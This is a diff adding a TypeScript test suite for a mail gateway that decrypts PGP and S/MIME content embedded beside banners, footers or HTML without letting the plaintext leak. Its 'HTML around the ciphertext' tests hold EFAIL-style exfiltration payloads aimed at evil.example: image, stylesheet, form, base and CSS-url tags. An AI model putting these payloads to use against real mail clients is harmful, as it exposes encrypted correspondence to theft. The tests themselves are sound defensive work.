@@ -1,0 +1,452 @@
+/**
+ * Encrypted content beside a banner, an email signature or a footer, or inside HTML. It is decrypted, but neither the HTML around it
+ * nor a reply can leak it.
+ */
+import assert from 'node:assert/strict';
+import { after, before, describe, it } from 'node:test';
+import { firstValue } from '#domain/formats/mime/header.ts';
+import { encodeQuotedPrintable } from '#domain/formats/mime/quoted-printable.ts';
+import { concatChunks } from '#domain/formats/mime/text.ts';
+import { walkEntities } from '#domain/formats/mime/tree.ts';
+import { decodeTextPart, findOpeningTexts } from '#domain/mail/structure/text-parts.ts';
+import { withConversionNotice } from '#node/mail/pipeline/rewrite/body-notices.ts';
+import { simpleTnef } from '#test/support/domain/formats/tnef/tnef-file.ts';
+import {
+  bob,
+  clearSigned,
+  dora,
+  mailOf,
+  multipart,
+  type OpeningStage,
+  openingStage,
+  pgpEncrypted,
+  pkcs7,
+  type ReadMail,
+} from './opening-stage.ts';
+
+const SECRET = 'We offer 4711 €';
+const INERT = 'application/x-octet-stream';
+
+let stage: OpeningStage;
+before(async () => {
+  stage = await openingStage();
+});
+after(() => stage?.remove());
+
+const text = (content: string, type = 'text/plain'): string =>
+  `Content-Type: ${type}; charset=utf-8\r\n\r\n${content}`;
+const html = (content: string): string => text(content, 'text/html');
+const encoded = (type: string, content: Buffer, fields = ''): string =>
+  `Content-Type: ${type}\r\n${fields}Content-Transfer-Encoding: base64\r\n\r\n${content.toString('base64').replace(/.{76}/g, '$&\r\n')}`;
+const mixed = (...parts: string[]): string => multipart('multipart/mixed', ...parts);
+const related = (...parts: string[]): string => multipart('multipart/related', ...parts);
+const alternative = (...parts: string[]): string => multipart('multipart/alternative', ...parts);
+
+const BANNER = html('<p style="color:red">External sender <a href="https://it.example/">Help</a></p>');
+const LOGO = encoded('image/png', Buffer.from('PNG'), 'Content-ID: <logo@x>\r\n');
+
+const pgp = (content: string, signer?: string): Buffer =>
+  stage.gpg(['--armor', '--encrypt', ...(signer ? ['--sign', '--local-user', signer] : [])], content);
+const armour = (signer?: string): string => pgp(SECRET, signer).toString();
+const smime = (entity: string, signer?: string, cipher = '-aes-256-gcm'): string =>
+  pkcs7(stage.cmsEncrypt(signer ? pkcs7(stage.cmsSign(entity, undefined, signer)) : entity, [cipher]));
+const asGmail = (block: string): string =>
+  `<div dir="ltr">${block.replace(/\w{30}/g, '$&<wbr>').replaceAll('\n', '<br>')}</div>`;
+const read = (entity: string, fields?: string): Promise<ReadMail> => stage.read(mailOf(entity, fields));
+
+/** What a client that joins all parts shows. */
+const shown = ({ parts }: ReadMail): string =>
+  parts
+    .filter(({ type, name }) => type === 'text/html' || (type === 'text/plain' && name === ''))
+    .map((part) => part.text)
+    .join('\n');
+
+function assertAttached(mail: ReadMail, name = 'decrypted-message.txt'): void {
+  const holders = mail.parts.filter((part) => part.text.includes(SECRET));
+  assert.deepEqual(
+    holders.map((part) => [part.type, part.name]),
+    [[INERT, name]],
+    mail.report,
+  );
+  assert.match(mail.statusLine, /encryption=opened;.*converted=attached/);
+  assert.doesNotMatch(mail.statusLine, /signature=(?:valid|gateway)/);
+}
+
+const FORMS: Readonly<Record<string, (signer?: string) => string>> = {
+  'inline PGP above a link': (signer) => {
+    const block = armour(signer);
+    return alternative(
+      text(`${block}\nExternal sender`),
+      html(`${asGmail(block)}<a href="https://it.example/">External sender</a>`),
+    );
+  },
+  'inline PGP above a logo, with a file': (signer) => {
+    const block = armour(signer);
+    const body = alternative(text(block), html(`${asGmail(block)}External sender<img src="cid:logo@x">`));
+    return mixed(related(body, LOGO), encoded('application/pdf; name=terms.pdf', Buffer.from('%PDF')));
+  },
+  'inline PGP in HTML only': (signer) => html(`<p>External sender</p>${asGmail(armour(signer))}`),
+  'inline PGP amid plain text': (signer) => text(`External sender\n\n${armour(signer)}\nRegards`),
+  'PGP/MIME below a banner': (signer) => mixed(BANNER, pgpEncrypted(pgp(text(SECRET), signer))),
+  'PGP/MIME after Exchange': (signer) =>
+    mixed(
+      alternative(text('External sender'), BANNER),
+      text('Version: 1', 'application/pgp-encrypted'),
+      encoded('application/octet-stream; name=encrypted.asc', pgp(text(SECRET), signer)),
+    ),
+  'S/MIME above a list footer': (signer) => mixed(smime(text(SECRET), signer), text('External sender')),
+  'S/MIME with CBC, nested': (signer) =>
+    mixed(related(alternative(BANNER, smime(text(SECRET), signer, '-aes256')), LOGO)),
+};
+
+describe('content that is encrypted beside other content', () => {
+  for (const [name, build] of Object.entries(FORMS)) {
+    it(`is attached if nobody signed it: ${name}`, async () => {
+      const mail = await read(build());
+      assertAttached(mail);
+      assert.match(shown(mail), /External sender/);
+      assert.doesNotMatch(shown(mail), /<a |PGP MESSAGE/);
+      assert.match(mail.report, /^Part of the message was encrypted\./);
+    });
+
+    it(`is shown first, above a separator, if the sender signed it: ${name}`, async () => {
+      const mail = await read(build(bob));
+      assert.match(
+        shown(mail),
+        /^We offer 4711 €\s+----- End of the encrypted and signed text.*External sender/s,
+      );
+      assert.doesNotMatch(shown(mail), /<a |PGP MESSAGE/);
+      assert.deepEqual(
+        [mail.status, mail.subject],
+        ['decrypted-not-verified', '[only partly encrypted, only partly signed] plans'],
+      );
+      assert.doesNotMatch(mail.report, /tampering/);
+    });
+  }
+
+  it('is attached if someone else signed it, the signature is outside, or replies go elsewhere', async () => {
+    const around = (entity: string): string => pkcs7(stage.cmsSign(entity));
+    assertAttached(await read(mixed(BANNER, smime(text(SECRET), dora))));
+    assertAttached(await read(text(`Hello\n${armour(dora)}`)));
+    assertAttached(await read(mixed(BANNER, around(smime(text(SECRET))))));
+    assertAttached(await read(around(text(`Hello\n${armour()}`))));
+    assertAttached(await read(smime(text(`Hello\n${armour()}`), bob)));
+    assertAttached(await read(text(`Hello\n${armour(bob)}`), `From: ${bob}\r\nReply-To: ${dora}`));
+    const own = await read(text(`Hello\n${armour(bob)}`), `From: ${bob}\r\nReply-To: Bob <${bob}>`);
+    assert.match(shown(own), /4711/);
+  });
+
+  it('is attached whichever field sends replies elsewhere', async () => {
+    const body = `Hello\n${armour(bob)}`;
+    for (const fields of [
+      `Mail-Reply-To: ${dora}`,
+      `Reply-To:\r\nReply-To: ${dora}`,
+      `Reply-To: ${bob}\r\nReply-To: <${dora}`,
+    ])
+      assertAttached(await read(text(body), `From: ${bob}\r\n${fields}`));
+    assertAttached(await read(smime(`Reply-To: ${dora}\r\n${text(body, 'text/plain; hp=cipher')}`)));
+  });
+
+  it('is shown unsigned only if all that is beside it is encrypted files', async () => {
+    const file = encoded('application/octet-stream; name=offer.txt.pgp', pgp('Please reply'));
+    const mail = await read(mixed(text(armour()), file));
+    assert.deepEqual(mail.parts, [
+      { type: 'text/plain', name: '', text: SECRET },
+      { type: INERT, name: 'offer.txt', text: 'Please reply' },
+    ]);
+    assert.doesNotMatch(mail.statusLine, /converted=/);
+    for (const other of [LOGO, text('Please reply'), text(pgp('Please reply').toString())])
+      assertAttached(await read(mixed(text(armour()), file, other)));
+    assertAttached(await read(mixed(BANNER, smime(mixed(text(armour()), file), bob))));
+  });
+
+  it('is cut out of HTML exactly, even if it is written as references', async () => {
+    const block = armour().trim().replaceAll('\n', '&#10;').replaceAll('-', '&#45;');
+    const mail = await read(html(`<pre>Hello&#10;${block}&#10;Regards</pre>`));
+    assertAttached(mail);
+    assert.match(shown(mail), /Hello&#10;\[encrypted text moved by the mail gateway\]&#10;Regards/);
+  });
+
+  it('does not take the text between stray marks with it', async () => {
+    const note = 'Sorry, that was cut off.';
+    const block = armour(bob);
+    for (const content of [
+      block.replace('\n', `\n${note}\n`),
+      block.replace('-----END', `> -----END PGP MESSAGE-----\n${note}\n-----END`),
+    ])
+      assert.ok((await read(text(content))).text.includes(note));
+  });
+
+  it('is attached beside a ciphertext that the sender did sign', async () => {
+    const mail = await read(text(`${pgp('Please reply', bob)}${armour()}`));
+    assertAttached(mail, 'decrypted-message-2.txt');
+    assert.match(shown(mail), /^Please reply/);
+  });
+
+  it('is announced at the top of the body, in the language of the reader', async () => {
+    for (const entity of [
+      mixed(BANNER, smime(text(SECRET))),
+      mixed(smime(text(SECRET)), smime(text('two'))),
+    ]) {
+      const { octets, entity: root } = withConversionNotice((await read(entity)).version, 'de');
+      const [body = assert.fail()] = findOpeningTexts(octets, root);
+      assert.match(
+        decodeTextPart(octets, body) ?? '',
+        /Inhalt aus dieser Nachricht ist angehängt: decrypted-message\.txt/,
+      );
+    }
+  });
+
+  it('is not said to be altered if only the HTML around it was disarmed', async () => {
+    const openingText = async (entity: string): Promise<string> => {
+      const { octets, entity: root } = withConversionNotice((await read(entity)).version, 'en');
+      const [body = assert.fail()] = findOpeningTexts(octets, root);
+      return decodeTextPart(octets, body) ?? '';
+    };
+    const signed = mixed(BANNER, smime(text(SECRET), bob));
+    const mail = await read(signed);
+    assert.equal((await openingText(signed)).trim(), SECRET);
+    assert.match(shown(mail), /End of the encrypted and signed text.*disabled any links.*External sender/s);
+    assert.match(mail.statusLine, /converted=disarmed/);
+    assert.match(mail.report, /around the encrypted text/);
+    assert.doesNotMatch(mail.report, /altered in transit/);
+    assert.match(await openingText(mixed(BANNER, smime(text(SECRET)))), /around the encrypted text/);
+    const unauthenticated = smime(html('<a href="https://partner.example/">Offer</a>'), undefined, '-aes256');
+    assert.match(await openingText(mixed(BANNER, unauthenticated)), /altered in transit/);
+  });
+
+  it('keeps its hidden subject, its HTML and its files, and the logo beside it', async () => {
+    const page = html('<a href="https://partner.example/">Offer</a>');
+    const files = [
+      encoded('application/pdf; name=a.pdf', Buffer.from('%PDF')),
+      encoded('text/csv; name=b.csv', Buffer.from('1;2')),
+    ];
+    const content = `Subject: Merger\r\n${mixed(alternative(text(SECRET), page), ...files)}`;
+    const around = [
+      related(html('<img src="cid:logo@x">'), LOGO),
+      encoded('application/pdf; name=bill.pdf', Buffer.from('x')),
+    ];
+    const mail = await read(mixed(...around, smime(content)));
+    assert.equal(String(mail.files['decrypted-message.txt']), `\ufeffMerger\r\n\r\n${SECRET}`);
+    assert.match(
+      String(mail.files['decrypted-message.html']),
+      /^\ufeff<meta [^>]*default-src 'none'.*Merger.*<a href/s,
+    );
+    assert.deepEqual(
+      mail.parts.slice(-2).map(({ name, type }) => [name, type]),
+      [
+        ['a.pdf', 'application/pdf'],
+        ['b.csv', INERT],
+      ],
+    );
+    assert.match(mail.report, /attached: decrypted-message\.txt, decrypted-message\.html, a\.pdf, b\.csv\./);
+    assert.match(shown(mail), /<img src="cid:logo@x">/);
+    const signed = shown(await read(mixed(...around, smime(content, bob))));
+    assert.match(signed, /^Merger\s+We offer.*<a href.*were not part of it: .*bill\.pdf/s);
+  });
+
+  it('keeps its hidden subject even if it has no text', async () => {
+    const content = `Subject: Merger\r\n${encoded('application/pdf; name=a.pdf', Buffer.from('%PDF'))}`;
+    const { files } = await read(mixed(BANNER, smime(content)));
+    assert.deepEqual([String(files['decrypted-message.txt']), String(files['a.pdf'])], ['Merger', '%PDF']);
+    assert.match(shown(await read(mixed(BANNER, smime(content, bob)))), /^Merger/);
+  });
+
+  it('loses no part that follows a premature close delimiter', async () => {
+    const content = `Content-Type: multipart/mixed; boundary=x\r\n\r\n--x\r\n${text('one')}\r\n--x--\r\n--x\r\n${text('two')}\r\n--x--\r\n`;
+    const { files } = await read(mixed(text('footer'), smime(content)));
+    assert.deepEqual(Object.values(files).map(String), ['one', 'two']);
+  });
+
+  it('is tried twenty times at most', async () => {
+    const block = (i: number): string =>
+      `-----BEGIN PGP MESSAGE-----\n\nhQEMAwAAAAA${10_000 + i}\n-----END PGP MESSAGE-----\n`;
+    const { version } = await read(text(Array.from({ length: 5000 }, (_, i) => block(i)).join('')));
+    assert.deepEqual([version.verdict.layers.length, version.verdict.left?.length], [20, 1]);
+  });
+
+  it('shares one limit between all levels of nesting', async () => {
+    const nest = (entity: string): string => pgpEncrypted(pgp(mixed(...Array<string>(6).fill(entity))));
+    const { verdict } = (await read(nest(nest(nest(pgpEncrypted(pgp(text(SECRET)))))))).version;
+    assert.deepEqual([verdict.layers.length, verdict.encryption], [61, 'not-opened']);
+  });
+
+  it('is decrypted even if another block is not for the recipient', async () => {
+    const foreign = stage.gpg(
+      ['--armor', '--symmetric', '--passphrase', 'x', '--pinentry-mode', 'loopback'],
+      'x',
+    );
+    const mail = await read(text(`${armour()}Alice wrote:\n${foreign}`));
+    assert.match(String(mail.files['decrypted-message.txt']), /4711/);
+    assert.equal(shown(mail).match(/BEGIN PGP/g)?.length, 1);
+    assert.equal(mail.subject, '[a part could not be decrypted] plans');
+  });
+});
+
+describe('armour that a reply quotes in a blockquote', () => {
+  const withQuotation = (reply: string, markup: string): string => {
+    const earlier = pgp('Earlier text').toString();
+    return alternative(
+      text(`${reply}\nAlice wrote:\n${earlier.replace(/^/gm, '> ')}`),
+      html(`${markup}<div>Alice wrote:</div><blockquote>${asGmail(earlier)}</blockquote>`),
+    );
+  };
+
+  it('stays encrypted below an encrypted reply', async () => {
+    const reply = armour(bob);
+    const mail = await read(withQuotation(reply, asGmail(reply)));
+    assert.ok(shown(mail).includes(SECRET));
+    assert.ok(mail.parts.every((part) => !part.text.includes('Earlier text')));
+    assert.doesNotMatch(mail.statusLine, /converted=attached|left=|signature=valid/);
+  });
+
+  it('does not make a plain reply count as encrypted', async () => {
+    const mail = await read(withQuotation('Thanks.', '<p>Thanks.</p>'));
+    assert.equal(mail.subject, 'plans');
+    assert.ok(mail.parts.every((part) => !part.text.includes('Earlier text')));
+  });
+
+  it('does not hide a reply below it', async () => {
+    const mail = await read(
+      html(`<blockquote>${asGmail(pgp('Earlier text').toString())}</blockquote>${asGmail(armour(bob))}`),
+    );
+    assert.ok(shown(mail).includes(SECRET));
+    assert.doesNotMatch(mail.statusLine, /converted=attached|signature=valid/);
+  });
+});
+
+describe('armour that is all there is to see', () => {
+  const asWord = (block: string): string =>
+    block
+      .replace('\n', '\nVersion: GnuPG v2\n')
+      .split('\n')
+      .map((line) => line.replaceAll(' ', '\n').replaceAll('+', '&#43;') || '&nbsp;')
+      .map((line) => `<p class=MsoNormal><span\nlang=EN-GB>${line}<o:p></o:p></span></p>\n`)
+      .join('');
+  const quotedPrintable = (content: string): string =>
+    `Content-Type: text/html; charset=windows-1252\r\nContent-Transfer-Encoding: quoted-printable\r\n\r\n${Buffer.from(concatChunks(encodeQuotedPrintable([Buffer.from(content.replaceAll('\n', '\r\n'), 'latin1')])))}`;
+  const layouts: Readonly<Record<string, (block: string) => string>> = {
+    Gmail: (block) => html(asGmail(block)),
+    Word: (block) => quotedPrintable(`<html><head><style>p{margin:0}</style></head><body>${asWord(block)}`),
+    'no-break spaces': (block) => quotedPrintable(asGmail(block.replaceAll(' ', '\u00a0'))),
+    'references and spans': (block) =>
+      html(asGmail(block).replaceAll(' PGP ', '&nbsp;<span>PGP</span>&nbsp;').replaceAll('<wbr>', '&shy;')),
+    indented: (block) => html(`<blockquote>${asGmail(block)}</blockquote>`),
+    preformatted: (block) => html(`<pre>${block}</pre>`),
+    'UTF-16': (block) => encoded('text/html; charset=utf-16le', Buffer.from(asGmail(block), 'utf16le')),
+    'paragraphs without line breaks': (block) =>
+      alternative(text(block), html(`<p>${block.replace('\n\n', '</p>\n<p>')}</p>`)),
+    'lines joined by spaces': (block) =>
+      html(block.replace('\n', '\nVersion: GnuPG v2\n').replaceAll('\n', ' ')),
+    'lines joined by nothing': (block) => alternative(text(block), html(block.replaceAll('\n', ''))),
+    'lines of another length': (block) =>
+      alternative(text(block), html(block.replace(/[\w+/]{50}/g, '$&\n').replaceAll('\n', '<br>'))),
+    'a wrapped comment': (block) =>
+      text(block.replace('\n', '\nComment: Send and receive encrypted\nemail\n')),
+    'a fingerprint as comment': (block) => text(block.replace('\n', `\nComment: ${'0A'.repeat(32)}\n`)),
+    'double-spaced text': (block) =>
+      alternative(text(block.replaceAll('\n', ' \n\u00a0\n')), html(asWord(block))),
+  };
+  for (const [name, layOut] of Object.entries(layouts)) {
+    it(`is a wholly encrypted message: ${name}`, async () => {
+      const mail = await read(layOut(armour(bob)));
+      assert.deepEqual(mail.parts, [{ type: 'text/plain', name: '', text: SECRET }], mail.report);
+      assert.equal(mail.status, 'decrypted-verified');
+    });
+  }
+});
+
+describe('HTML around the ciphertext', () => {
+  const ACTIVE = /<(?:img|style|form|base|link|textarea|iframe|script|a|!--)\b|url\(|position:|display:/i;
+  const ATTACKS = [
+    ['<img src="http://evil.example/', '">'],
+    ['<style>@import "http://evil.example/', '";</style>'],
+    ['<form action="http://evil.example/"><button>Read</button><textarea name=a>', '</textarea></form>'],
+    ['<base href="http://evil.example/', '"><link rel=stylesheet href=a>'],
+    [
+      '<div style="position:fixed;top:0;background:url(http://evil.example/)">Pay</div><div style="display:none">',
+      '</div>',
+    ],
+    [
+      '<iframe src="cid:secret@x"></iframe><img src="cid:secret@x"><link rel=stylesheet href="cid:secret@x">',
+      '<p>',
+    ],
+  ] as const;
+
+  it('can neither load, enclose, hide nor refer to the plaintext', async () => {
+    for (const signer of [undefined, bob]) {
+      const part = `Content-ID: <secret@x>\r\nContent-Location: secret\r\n${smime(text(SECRET), signer)}`;
+      const block = asGmail(armour(signer));
+      for (const [open, close] of ATTACKS) {
+        const messages = [mixed, related, alternative].map((join) => join(html(open), part, html(close)));
+        for (const entity of [...messages, html(`Hello${open}${close}${block}${open}`)]) {
+          const mail = await read(entity);
+          if (signer) assert.ok(shown(mail).startsWith(SECRET), entity);
+          else assertAttached(mail);
+          assert.doesNotMatch(shown(mail), ACTIVE);
+          for (const { header } of walkEntities(mail.version.entity))
+            assert.equal(firstValue(header, 'content-id') ?? firstValue(header, 'content-location'), null);
+        }
+      }
+    }
+  });
+
+  it('does not get armour in an attribute decrypted', async () => {
+    const mail = await read(html(`<img src="http://evil.example/\n${armour()}">`));
+    assert.deepEqual([mail.status, mail.version.isUnwrapped], ['not-opened', false]);
+  });
+
+  it('that cannot be disarmed keeps even signed plaintext out of the body', async () => {
+    const beacon = html(ATTACKS[0][0]);
+    const neighbours = [
+      clearSigned(beacon, stage.cmsSign(beacon, [])),
+      related(pkcs7(stage.cmsSign(beacon))),
+      pkcs7(stage.cmsEncrypt(beacon, ['-des3'])),
+      text('<img src="http://evil.example/', 'text/enriched'),
+      `Content-Type: text/plain\r\n${beacon}`,
+      encoded('application/ms-tnef; name=winmail.dat', simpleTnef('hello', [])),
+    ];
+    for (const neighbour of neighbours) {
+      const { parts } = await read(mixed(neighbour, smime(text(SECRET), bob)));
+      const holders = parts.filter((part) => part.text.includes(SECRET));
+      assert.deepEqual(
+        holders.map(({ type }) => type),
+        [INERT],
+        neighbour,
+      );
+    }
+  });
+
+  it('does not reach plaintext that is nested in a signed part', async () => {
+    const message = text(`From: ${bob}\r\n${smime(text(SECRET))}`, 'message/rfc822');
+    assertAttached(await read(mixed(BANNER, pkcs7(stage.cmsSign(message)))), 'decrypted-message.eml');
+    assertAttached(await read(mixed(BANNER, pkcs7(stage.cmsSign(text(`Hello\n${armour(bob)}`))))));
+  });
+
+  it('is disarmed in attached plaintext that may have been altered', async () => {
+    const page = html('<a href="http://evil.example/">Offer</a>');
+    const mail = await read(mixed(text('footer'), smime(page, undefined, '-aes256')));
+    assert.match(String(mail.files['decrypted-message.html']), /Offer.*evil\[\.\]example/);
+    assert.doesNotMatch(String(mail.files['decrypted-message.html']), /<a /);
+  });
+
+  it('does not release OpenPGP without integrity protection', async () => {
+    const block = stage.gpg(['--armor', '--rfc2440', '--cipher-algo', 'AES', '--encrypt'], SECRET).toString();
+    const mail = await read(html(`Hello${asGmail(block)}`));
+    assert.deepEqual([mail.status, mail.version.isUnwrapped], ['not-opened', false]);
+  });
+});
+
+it('a file that a client would show or quote under its name gets a type that prevents this', async () => {
+  for (const name of ['a.txt', 'a.html', 'a.png', 'a.eml']) {
+    const mail = await read(
+      mixed(BANNER, encoded(`application/octet-stream; name=${name}.pgp`, pgp(SECRET))),
+    );
+    assert.deepEqual(mail.parts.at(-1), { type: INERT, name, text: SECRET });
+    assert.match(shown(mail), /<a href/, 'the body needs no disarming');
+  }
+  const winmail = stage.gpg(['--encrypt'], simpleTnef('We offer 4711', []));
+  const mail = await read(mixed(BANNER, encoded('application/octet-stream; name=winmail.dat.pgp', winmail)));
+  assert.match(String(mail.files['decrypted-message.txt']), /4711/);
+  assert.doesNotMatch(shown(mail), /4711/);
+});
